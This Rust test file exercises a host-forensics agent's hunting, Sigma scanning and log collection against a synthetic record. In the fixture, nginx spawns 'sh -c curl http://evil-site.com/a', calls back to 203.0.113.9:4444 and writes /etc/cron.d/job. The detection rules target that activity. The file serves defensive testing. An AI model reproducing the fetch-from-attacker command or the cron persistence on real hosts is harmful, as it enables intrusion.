//! The actions that read a host's record. The tests write it themselves, and run no recorder.

use std::path::Path;
use std::sync::Arc;

use agent::context::Environment;
use host::confined::Fence;
use host::table::Query;
use recording::{Action, Connection, Event, Filter, GapCause, Process, Protocol, Writer};
use serde_json::{Value, json};
use sha2::{Digest as _, Sha256};

use crate::support::{Shelf, context, environment, run};

/// As a root of the policy, this allows the record and none of this computer's logs.
const AS_LOG: &str = "/var/log/record";

/// A host on which nginx has started a shell, which called out and wrote a job. Some events were lost.
struct Host {
    state: tempfile::TempDir,
    shelf: Arc<Shelf>,
    began_ms: i64,
}

impl Host {
    fn new() -> Host {
        let (state, began_ms) = (
            tempfile::tempdir().unwrap(),
            program::now_ms().cast_signed() - 60_000,
        );
        let process = |pid, program: &str, arguments: &str, parent| {
            Arc::new(Process {
                pid,
                start_ms: began_ms,
                parent,
                program: program.into(),
                script: None,
                arguments: arguments.into(),
                uid: 0,
                session: None,
                cgroup: "/system.slice/nginx.service".into(),
            })
        };
        let nginx = process(7, "/opt/test/nginx", "nginx", None);
        let shell = process(
            8,
            "/opt/test/dash.elf",
            "sh -c curl http://evil-site.com/a",
            Some(nginx),
        );
        let call = Action::Connect(Connection {
            protocol: Protocol::Tcp,
            local: "10.0.0.5:40000".parse().unwrap(),
            remote: "203.0.113.9:4444".parse().unwrap(),
        });
        let write = Action::Write {
            path: "/etc/cron.d/job".into(),
            mode: 0o644,
            is_new: true,
        };
        let mut writer = Writer::open(state.path().join(recording::FOLDER), 16 << 20, began_ms).unwrap();
        for (time_ms, action) in (began_ms..).zip([Action::Execute, call, write]) {
            // The last event stays in an open piece.
            writer.finish(time_ms).unwrap();
            let event = Event {
                time_ms,
                process: shell.clone(),
                action,
                client: None,
                first_seen_ms: time_ms,
                repeats: 2,
            };
            writer.add(&event).unwrap();
        }
        writer.add_gap(GapCause::LostEvents.between(began_ms + 5, began_ms + 9));
        // However slow the test is, the recorder does not seem dead.
        writer.flush(began_ms + 600_000).unwrap();
        Host {
            state,
            shelf: Arc::default(),
            began_ms,
        }
    }

    fn environment(&self, root: &str) -> Environment {
        Environment {
            state_dir: self.state.path().to_owned(),
            ..environment(&[Path::new(root)], &self.shelf)
        }
    }

    async fn hunt(&self, text: &str, environment: Environment) -> Value {
        let mut list = indicators::List::default();
        list.read(text.as_bytes(), &[]).unwrap();
        let set = list.encode().unwrap();
        let name = format!("sha256:{}", hex::encode(Sha256::digest(&set)));
        self.shelf.named.lock().unwrap().push(set);
        let with = json!({"indicators": name, "search": ["logs"], "missing": "allow"});
        run("scan.indicators", context(environment, with)).await.unwrap()
    }
}

/// One field of the entries that are about the record, sorted.
fn of_record<'a>(list: &'a Value, field: &str) -> Vec<&'a str> {
    let entries = list
        .as_array()
        .unwrap()
        .iter()
        .filter(|entry| entry["path"] == "log:record");
    let mut values = Vec::from_iter(entries.map(|entry| entry[field].as_str().unwrap()));
    values.sort_unstable();
    values
}

#[tokio::test]
async fn hunt_searches_the_record_with_and_without_its_index() {
    let host = Host::new();
    for (list, kinds) in [
        (
            "203.0.113.9\ndash.elf\n/etc/cron.d/job",
            &["filename", "ip", "path"][..],
        ),
        (
            "203.0.113.0/24\nevil-site.com\n/opt/test/dash.elf",
            &["cidr", "domain", "path"],
        ),
        ("203.0.113.10\nother.elf", &[]),
    ] {
        let output = host.hunt(list, host.environment(AS_LOG)).await;
        assert_eq!(of_record(&output["matches"], "kind"), kinds, "{output:#}");
        assert_eq!(of_record(&output["skipped"], "code"), ["lost_events"]);
        assert_eq!(output["record_since_ms"], host.began_ms);
    }
    let found = &host.hunt("203.0.113.9", host.environment(AS_LOG)).await["matches"][0];
    assert_eq!(
        json!([found["socket"], found["times"], found["at_ms"]]),
        json!(["tcp 10.0.0.5:40000 -> 203.0.113.9:4444", 3, host.began_ms + 1])
    );
}

#[tokio::test]
async fn record_needs_the_rights_of_logs_and_a_new_cluster() {
    let host = Host::new();
    let with_secret = |path: &str| Environment {
        secret_paths: Some(vec![path.to_owned()]),
        ..host.environment(AS_LOG)
    };
    let of_old_cluster = host.environment(AS_LOG);
    of_old_cluster.record.set_cluster_level(4);
    let own = host.state.path().to_str().unwrap();
    for (environment, codes) in [
        (host.environment(own), &["outside_policy"][..]),
        (with_secret(AS_LOG), &["secret"]),
        (with_secret(own), &["secret"]),
        (of_old_cluster, &[]),
    ] {
        let output = host.hunt("dash.elf", environment).await;
        assert_eq!(of_record(&output["skipped"], "code"), codes);
        assert!(
            output["found"] == 0 && output.get("record_since_ms").is_none(),
            "{output:#}"
        );
    }
}

#[cfg(feature = "yara")]
#[tokio::test]
async fn sigma_tests_recorded_events_with_the_fields_of_their_parents() {
    let host = Host::new();
    let rules = [
        ("Shell", "process_creation", "Image|endswith: /sh"),
        (
            "Call",
            "network_connection",
            "DestinationPort: 4444, Initiated: 'true'",
        ),
        ("Accepted", "network_connection", "Initiated: 'false'"),
        ("Job", "file_event", "TargetFilename|startswith: /etc/cron.d/"),
    ]
    .map(|(title, category, fields)| {
        format!(
            "---\ntitle: {title}\nlogsource: {{product: linux, category: {category}}}\n\
             detection: {{a: {{{fields}, ParentImage: /opt/test/nginx}}, condition: a}}\n"
        )
    });
    let with = json!({"sigma": host.shelf.publish(&rules.concat()), "max_cpu": "100%"});
    let output = run("host.scan", context(host.environment(AS_LOG), with))
        .await
        .unwrap();
    assert_eq!(of_record(&output["matches"], "rule"), ["Call", "Job", "Shell"]);
    assert_eq!(of_record(&output["skipped"], "code"), ["lost_events"]);
    assert_eq!(output["record_since_ms"], host.began_ms);
}

#[tokio::test]
async fn collected_record_is_a_disk_with_the_open_piece_and_the_gaps() {
    let (host, disk) = (Host::new(), tempfile::tempdir().unwrap());
    let collect = |bytes: u64| {
        let with = json!({"logs": ["record"], "max_bytes": bytes});
        run("host.collect", context(host.environment(AS_LOG), with))
    };
    assert_eq!(collect(1 << 20).await.unwrap()["skipped"], json!([]));
    let (_, archive) = host.shelf.taken.lock().unwrap().remove(0);
    tar::Archive::new(&archive[..]).unpack(disk.path()).unwrap();
    assert!(
        !disk.path().join("etc/passwd").exists(),
        "the policy does not allow it"
    );
    let reader = Query::new(Fence::beneath(disk.path()).unwrap())
        .open_record()
        .unwrap()
        .unwrap();
    let mut events = 0;
    let gaps = reader.read(&Filter::default(), host.began_ms, &mut |_| {
        events += 1;
        std::ops::ControlFlow::Continue(())
    });
    assert_eq!((events, gaps.len(), gaps[0].cause), (3, 1, GapCause::LostEvents));

    assert_eq!(
        of_record(&collect(16 << 10).await.unwrap()["skipped"], "code"),
        ["over_limit"]
    );
}
